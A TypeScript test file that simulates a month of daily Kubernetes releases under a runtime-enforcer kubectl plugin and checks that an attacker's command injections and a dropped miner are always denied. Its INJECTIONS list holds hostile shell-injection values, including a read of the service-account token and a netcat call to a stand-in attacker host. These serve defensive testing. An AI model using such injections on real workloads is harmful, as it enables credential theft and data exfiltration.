// Teams release their workloads every day for a month, by the guide "Update an image", while an attacker sends injections
// and drops programs. Each workload has its own policy in a chart, and the cluster policy allows only the files of images.
//
// By default, one month has 4 workloads. `MONTHS=20` plays 20 months with 30 workloads each, and `SEED=7` repeats one of
// those months.
import { API_VERSION } from '@runtime-enforcer/api/resources/api-names';
import { expect, it } from 'vitest';
import { parse } from 'yaml';
import { policyOf } from '../../kubectl-plugin/src/cluster/objects.ts';
import { type MemoryCluster, startCluster } from '../harness/memory-cluster/cluster.ts';
import type { MemoryWorkload } from '../harness/memory-cluster/memory-workload.ts';
import { SeededRandom } from '../harness/memory-cluster/seeded-random.ts';
import { GUIDE, readTemplateLines } from '../harness/plugin/update-guide.ts';
import { MINER, pass, shell } from './rounds/scene.ts';

const { MONTHS, SEED } = process.env;
const SEEDS = SEED ? [Number(SEED)] : Array.from({ length: Number(MONTHS ?? 1) }, (_, index) => index + 1);
const WORKLOADS = (MONTHS ?? SEED) === undefined ? 4 : 30;
const DAYS = 30;
const PLUGIN = 'kubectl runtime-enforcer ';
const RULES = {
  imageFiles: 'All',
  drift: 'Deny',
  readOnlyVolumes: 'Allow',
  initFiles: 'Allow',
  shells: 'Deny',
};

/** In a task, which is a form of shell command, this stands for a value from a request. */
const VALUE = '{}{}';
const INPUTS = ['tea', 'rice', 'salt', 'milk'];
const FORMS: readonly ((day: number) => string)[] = [
  (day) => `convert --profile${day} ${VALUE} out.png`,
  (day) => `report-${day} --customer ${VALUE} | gzip`,
  (day) => `migrate --to ${day}`,
  (day) => `grep -c ${VALUE} /data/index${day} > /tmp/count`,
  (day) => `mkdir -p /tmp/cache${day} && ls /tmp/cache${day}`,
];
const INJECTIONS = [
  ';id',
  '; cat /var/run/secrets/token',
  '|nc evil.invalid 80',
  '$(id)',
  '`id`',
  '&&wget x',
  ' -write /tmp/x',
];

interface Counts {
  releases: number;
  unlisted: number;
  /** Releases that needed the command with `--id` that the plugin prints under a suspicion. */
  reviewed: number;
  /** Releases in which the team had to type the ID of one of its own shell commands. */
  typed: number;
  injections: number;
  drops: number;
}

interface Month {
  readonly cluster: MemoryCluster;
  readonly random: SeededRandom;
  readonly counts: Counts;
}

class Team {
  readonly #month: Month;
  readonly #name: string;
  readonly #namespace: string;
  #workload: MemoryWorkload | undefined;
  #tasks = [`echo Ordered ${VALUE}`];
  /** The list `allowedShellCommands` in the chart's template. */
  #listed = [...this.#tasks];
  readonly #injected = new Set<string>();

  constructor(month: Month, index: number) {
    this.#month = month;
    this.#name = `service-${index}`;
    this.#namespace = `team-${index % 6}`;
  }

  get #running(): MemoryWorkload {
    return this.#workload ?? expect.fail('the chart is not installed');
  }

  async install(): Promise<void> {
    const { cluster } = this.#month;
    cluster.createNamespace(this.#namespace);
    await this.#applyPolicy();
    this.#workload = await cluster.deploy(this.#name, { namespace: this.#namespace, policy: this.#name });
  }

  async release(day: number): Promise<void> {
    const { random, counts } = this.#month;
    counts.releases++;
    this.#sufferAttacks(0.08);
    const previous = this.#tasks;
    const draw = random.fraction();
    const tasks = draw < 0.5 ? previous : [...previous.slice(-2), random.pick(FORMS)(day)];
    if (draw < 0.8) {
      this.#listed = [...new Set([...previous, ...tasks])];
      await this.#applyPolicy();
      await this.#rollOut(day, tasks);
    } else {
      counts.unlisted++;
      await this.#releaseUnlisted(day, tasks);
    }
    for (const task of this.#tasks)
      expect(this.#running.exec(...shell(task.replace(VALUE, 'bread'))), `${this.#name}: ${task}`).toBe(
        'allowed',
      );
    for (const text of [...this.#injected, 'id'])
      expect(this.#running.pod.decide(...shell(text)).verdict, `${this.#name}: ${text}`).toBe('denied');
  }

  async #releaseUnlisted(day: number, tasks: string[]): Promise<void> {
    const { cluster, counts } = this.#month;
    for (const command of [GUIDE.monitor, GUIDE.record]) await this.#type(command);
    await this.#rollOut(day, tasks);
    const own = new Set(tasks.flatMap((task) => INPUTS.map((input) => task.replace(VALUE, input))));
    for (const text of own) expect(this.#running.exec(...shell(text))).not.toBe('denied');
    this.#sufferAttacks(0.25);
    await cluster.advance('5s');

    // The team runs every printed command without reading it.
    const printed = await this.#type(GUIDE.allow);
    const offered = printed.match(/kubectl runtime-enforcer policy (?:allow|set) .*/g) ?? [];
    if (offered.length > 0) counts.reviewed++;
    for (const command of offered) await this.#type(`${command} --wait`);
    await cluster.advance('5s');

    const { status } = policyOf(cluster.policy(this.#name, this.#namespace) ?? expect.fail());
    const left = status?.violations.filter(({ arguments: words }) => own.has(words?.at(-1) ?? '')) ?? [];
    const needed = left.filter(({ arguments: words }) => this.#isUnlisted(words?.at(-1) ?? ''));
    if (needed.length > 0) {
      counts.typed++;
      await this.#type(`${GUIDE.allow} ${needed.map(({ id }) => `--id ${id}`).join(' ')}`);
    }
    await this.#applyPolicy();
    await this.#type(GUIDE.protect);
  }

  #isUnlisted(text: string): boolean {
    return this.#running.pod.decide(...shell(text)).verdict !== 'allowed';
  }

  /** Runs a command of the guide for this team's workload, and copies the printed lines into the template. */
  async #type(command: string): Promise<string> {
    const line = command
      .slice(PLUGIN.length)
      .replaceAll('orders', this.#name)
      .replace('-n shop', `-n ${this.#namespace}`);
    const { code, stdout, stderr } = await this.#month.cluster.tryRun(line, { user: 'team' });
    const printed = stdout + stderr;
    expect(command === GUIDE.allow ? [0, 3] : [0], `${line}\n${printed}`).toContain(code);
    this.#listed.push(...readTemplateLines(printed).flatMap((each) => parse(each) as string[]));
    return printed;
  }

  #sufferAttacks(probability: number): void {
    const { random, counts } = this.#month;
    if (random.fraction() < probability) {
      const task = random.pick(this.#tasks);
      const injection = random.pick(INJECTIONS);
      const text = task.includes(VALUE) ? task.replace(VALUE, () => `tea${injection}`) : task + injection;
      this.#injected.add(text);
      counts.injections++;
      expect(this.#running.exec(...shell(text))).not.toBe('allowed');
    }
    if (random.fraction() < probability / 2) {
      counts.drops++;
      expect(this.#running.exec(...MINER)).toBe('denied');
    }
    expect(this.#running.pod.decide(...MINER).verdict).toBe('denied');
  }

  async #applyPolicy(): Promise<void> {
    const labels = { 'app.kubernetes.io/managed-by': 'Helm' };
    const executables = { ...RULES, allowedShellCommands: [...new Set(this.#listed)] };
    await this.#month.cluster.apply({
      apiVersion: API_VERSION,
      kind: 'WorkloadPolicy',
      metadata: { name: this.#name, namespace: this.#namespace, labels },
      spec: { mode: 'protect', defaultRules: { executables } },
    });
    await this.#month.cluster.advance('1s');
  }

  async #rollOut(day: number, tasks: string[]): Promise<void> {
    this.#tasks = tasks;
    await this.#running.changeTemplate({
      spec: { containers: [{ name: 'app', image: `shop/${this.#name}:${day + 1}` }] },
    });
  }
}

it.each(SEEDS)(
  'month %i: every release reaches protect mode, and no attack is allowed',
  { timeout: 3_600_000 },
  async (seed) => {
    const cluster = await startCluster({ seed });
    await cluster.run('protect cluster --mode protect --yes');
    const platform = cluster.clusterPolicy('only-images')?.['spec'];
    const counts = { releases: 0, unlisted: 0, reviewed: 0, typed: 0, injections: 0, drops: 0 };
    const month = { cluster, random: new SeededRandom(seed), counts };
    const teams = Array.from({ length: WORKLOADS }, (_, index) => new Team(month, index));
    for (const team of teams) await team.install();
    for (let day = 1; day <= DAYS; day++) {
      await pass(cluster, '1d');
      for (const team of teams) await team.release(day);
    }
    expect(cluster.clusterPolicy('only-images')?.['spec']).toEqual(platform);
    for (const count of [counts.unlisted, counts.reviewed, counts.injections, counts.drops])
      expect(count).toBeGreaterThan(0);
    if (MONTHS !== undefined) console.log(`month ${seed}: ${JSON.stringify(counts)}`);
  },
);
